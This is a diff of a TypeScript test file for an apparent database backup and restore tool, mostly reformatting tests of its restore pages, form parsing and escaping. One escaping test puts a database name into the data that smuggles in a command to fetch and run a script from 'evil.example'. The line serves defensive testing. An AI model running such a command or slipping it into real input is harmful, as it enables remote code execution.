@@ -32,7 +32,10 @@ const windows: RecoveryWindows = {
 
 describe('the restore page', () => {
   it('offers parts only if the driver supports them, and a target time only if there is WAL', () => {
-    const files = restorePage({ source: 'etc', points: [point], selected, partsHint: 'files', isPointInTime: true }, act)
+    const files = restorePage(
+      { source: 'etc', points: [point], selected, partsHint: 'files', isPointInTime: true },
+      act,
+    )
     expect(files).toContain('name="parts[]"')
     expect(files).not.toContain('name="target.time"')
     const database = restorePage({ source: 'orders', points: [point], selected, windows, isPointInTime: true }, act)
@@ -44,14 +47,19 @@ describe('the restore page', () => {
   it('labels a safety backup, and links to the newest verified recovery point if the selected one is newer', () => {
     const newer = { ...point, id: 'newer', createdAt: '2026-03-10T10:00:00Z', verified: false }
     const safety = { ...point, id: 'safety', kind: 'pre_restore', createdAt: '2026-03-10T11:00:00Z' } as const
-    const page = restorePage({ source: 'shop', points: [safety, newer, point], selected: { id: 'newer', warnings: [] } }, act)
+    const page = restorePage(
+      { source: 'shop', points: [safety, newer, point], selected: { id: 'newer', warnings: [] } },
+      act,
+    )
     expect(page).toMatch(/Safety backup<.*?>of replaced data/)
     expect(page).toContain(`The newest verified one is from <a href="/sources/shop/restore?point=${point.id}">`)
   })
 
   it('lists missing tables first, and partitioned tables with the rows of their partitions', () => {
     const tables = { 's.a': { rows: 1, digest: '' }, 's.p1': { rows: 2, digest: '' }, 's.p2': { rows: 3, digest: '' } }
-    expect(buildTableChoices({ tables, partitionParents: { 's.p1': 's.p', 's.p2': 's.p' } }, ['s.a', 's.p', 's.p1']).tables).toEqual([
+    expect(
+      buildTableChoices({ tables, partitionParents: { 's.p1': 's.p', 's.p2': 's.p' } }, ['s.a', 's.p', 's.p1']).tables,
+    ).toEqual([
       { name: 's.p2', rows: 3, isMissing: true },
       { name: 's.a', rows: 1, isMissing: false },
       { name: 's.p', rows: 5, isMissing: false },
@@ -74,14 +82,22 @@ describe('the restore page', () => {
       restorePage({ source: 'shop', points: [point], selected }, { ...act, person: { ...act.person, role } })
     expect(render('admin')).toContain('name="safetyBackup" value="false"')
     expect(render('operator')).not.toContain('name="safetyBackup"')
-    expect(parseFormInput('restore', { scope: 'in-place', safetyBackup: 'false' })).toEqual({ inPlace: true, safetyBackup: false })
+    expect(parseFormInput('restore', { scope: 'in-place', safetyBackup: 'false' })).toEqual({
+      inPlace: true,
+      safetyBackup: false,
+    })
     expect(parseFormInput('restore', { scope: 'new-instance', safetyBackup: 'false' })).toEqual({})
   })
 
   it('converts form fields to workflow input', () => {
     const reason = '[INC-4711] east is down'
     expect(parseFormInput('failover', { group: 'shop', reason })).toEqual({ group: 'shop', reason })
-    const fields = { source: 'orders', 'target.time': '2026-03-10T09:30:00Z', 'tables[]': 'public.orders, public.items,', 'parts[]': '' }
+    const fields = {
+      source: 'orders',
+      'target.time': '2026-03-10T09:30:00Z',
+      'tables[]': 'public.orders, public.items,',
+      'parts[]': '',
+    }
     expect(parseFormInput('pointInTimeRecovery', fields)).toEqual({
       source: 'orders',
       target: { time: '2026-03-10T09:30:00Z' },
@@ -94,7 +110,9 @@ describe('the restore page', () => {
   })
 
   it.each(['[orders', '{"a":', '2026-13-45T10:00'])('refuses the malformed value %s as invalid input', (time) => {
-    expect(() => parseFormInput('restore', { time })).toThrow(expect.objectContaining({ code: 'INPUT_INVALID', object: 'time' }))
+    expect(() => parseFormInput('restore', { time })).toThrow(
+      expect.objectContaining({ code: 'INPUT_INVALID', object: 'time' }),
+    )
   })
 })
 
@@ -127,7 +145,15 @@ it('escapes HTML on the run, failover group and restore pages', () => {
   } satisfies LastSwitch
   const group = { group: EVIL, command: EVIL, lastSwitch: seen }
   const tables = [{ name: EVIL, target: EVIL, rows: 1, isMissing: true, changes: [EVIL] }]
-  const instance = { source: EVIL, instance: EVIL, host: EVIL, owner: EVIL, connect: EVIL, keptBecause: EVIL, destination: EVIL }
+  const instance = {
+    source: EVIL,
+    instance: EVIL,
+    host: EVIL,
+    owner: EVIL,
+    connect: EVIL,
+    keptBecause: EVIL,
+    destination: EVIL,
+  }
   const losses = {
     id: EVIL,
     tables,
@@ -140,10 +166,20 @@ it('escapes HTML on the run, failover group and restore pages', () => {
     runPage(run, act, { ui: `javascript:"${EVIL}`, namespace: EVIL }),
     groupPage(overviewOf({ groups: [group] }), group, act),
     restorePage(
-      { source: EVIL, points: [point], selected, tables: { tables, isCompared: true }, partsHint: EVIL, windowProblem: EVIL },
+      {
+        source: EVIL,
+        points: [point],
+        selected,
+        tables: { tables, isCompared: true },
+        partsHint: EVIL,
+        windowProblem: EVIL,
+      },
       act,
     ),
-    instancesPage({ instances: [{ ...instance, state: 'running', createdAt: AT, recoveryPoint: EVIL }], problems: [EVIL] }, act),
+    instancesPage(
+      { instances: [{ ...instance, state: 'running', createdAt: AT, recoveryPoint: EVIL }], problems: [EVIL] },
+      act,
+    ),
     ...['restore', 'copyBack'].map((type) => runPage({ ...run, type, result: { ...instance, ...losses } }, act)),
   ]
   for (const page of pages) expect(page).not.toContain('<img')
@@ -151,11 +187,18 @@ it('escapes HTML on the run, failover group and restore pages', () => {
 
 it('escapes shell substitutions in a database name in printed commands', () => {
   const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
-  const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'new-instance', connection, instance: 'restore-1' })
+  const lines = formatWorkflowResult('restore', {
+    source: 'orders',
+    id: 'x',
+    target: 'new-instance',
+    connection,
+    instance: 'restore-1',
+  })
   expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
 })
 
 it('does not treat lock workflows or workflows of other applications as Holdfast runs', () => {
-  for (const type of ['resourceLock', 'shipOrder']) expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a Holdfast run')
+  for (const type of ['resourceLock', 'shipOrder'])
+    expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a Holdfast run')
   expect(() => requireHoldfastRun('backup', 'x')).not.toThrow()
 })
